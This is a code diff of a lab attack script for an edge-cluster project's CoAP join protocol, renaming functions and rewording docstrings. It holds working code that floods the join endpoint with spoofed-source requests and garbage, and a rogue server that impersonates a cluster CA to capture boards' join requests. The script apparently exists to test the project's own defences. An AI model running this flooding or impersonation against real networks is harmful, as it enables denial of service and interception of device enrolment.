@@ -1,4 +1,4 @@
-"""Programs that a stranger runs on a machine of the lab: `lan_attacker.py VERB ARGUMENT…`."""
+"""The programs that an attacker runs on a lab machine, as `lan_attacker.py COMMAND ARGUMENT...`."""
 
 import asyncio
 import contextlib
@@ -12,12 +12,12 @@ import aiocoap
 
 from edgekube.board.interfaces import lan_interfaces
 from edgekube.lib import pki
-from edgekube.transport.coap import link
+from edgekube.transport.coap import protocol
 from edgekube.transport.coap.responder import JoinResponder
 
 
 def flood(server, count, sources):
-    """Send valid applications, each of another key, from forged addresses of the LAN; and garbage between them."""
+    """Send valid join requests with different keys from forged LAN addresses, mixed with garbage."""
     sockets = [socket.socket(type=socket.SOCK_DGRAM) for _ in range(int(sources))]
     for number, sock in enumerate(sockets):
         sock.setsockopt(socket.IPPROTO_IP, socket.IP_TRANSPARENT, 1)
@@ -25,34 +25,34 @@ def flood(server, count, sources):
     for number in range(int(count)):
         subject = pki.Subject(name=f"system:node:x{number}", organizations=("system:nodes",))
         body = json.dumps({"csr": pki.request(pki.new_key(), subject).decode()}).encode()
-        message = aiocoap.Message(code=aiocoap.POST, uri_path=link.JOIN_PATH, payload=body)
+        message = aiocoap.Message(code=aiocoap.POST, uri_path=protocol.JOIN_PATH, payload=body)
         message.mtype = aiocoap.NON
         message.mid = number
         sock = sockets[number % len(sockets)]
         datagram = message.encode()
-        sock.sendto(datagram, (server, link.PORT))
+        sock.sendto(datagram, (server, protocol.PORT))
         if number % 10 == 0:
-            sock.sendto(datagram[: random.randrange(30)] + random.randbytes(20), (server, link.PORT))
+            sock.sendto(datagram[: random.randrange(30)] + random.randbytes(20), (server, protocol.PORT))
             time.sleep(0.01)
 
 
-def lie(authority, url):
-    """Claim another cluster's CA, and print whatever boards send."""
+def impersonate(authority, url):
+    """Impersonate a server by advertising another cluster's CA, and print the requests that arrive."""
 
-    async def overhear(body, _address):
+    async def record_request(body, _address):
         print(body.decode(), flush=True)
         return 201, b'{"type":"pending","nonce":"00","message":"trust me"}'
 
     async def run():
-        responder = JoinResponder(lambda: link.ServerOffer("lab", authority, url), overhear)
+        responder = JoinResponder(lambda: protocol.ServerOffer("lab", authority, url), record_request)
         responder.set_interfaces(lan_interfaces())
         await responder.run()
 
     asyncio.run(run())
 
 
-def ask(server):
-    """Print the links of a server, as aiocoap's own client gets them; nothing without an answer."""
+def discover(server):
+    """Print a server's CoAP resource links with aiocoap's client, or nothing if it does not respond."""
 
     async def run():
         context = await aiocoap.Context.create_client_context()
@@ -64,4 +64,4 @@ def ask(server):
 
 
 if __name__ == "__main__":
-    {"flood": flood, "lie": lie, "ask": ask}[sys.argv[1]](*sys.argv[2:])
+    {"flood": flood, "impersonate": impersonate, "discover": discover}[sys.argv[1]](*sys.argv[2:])
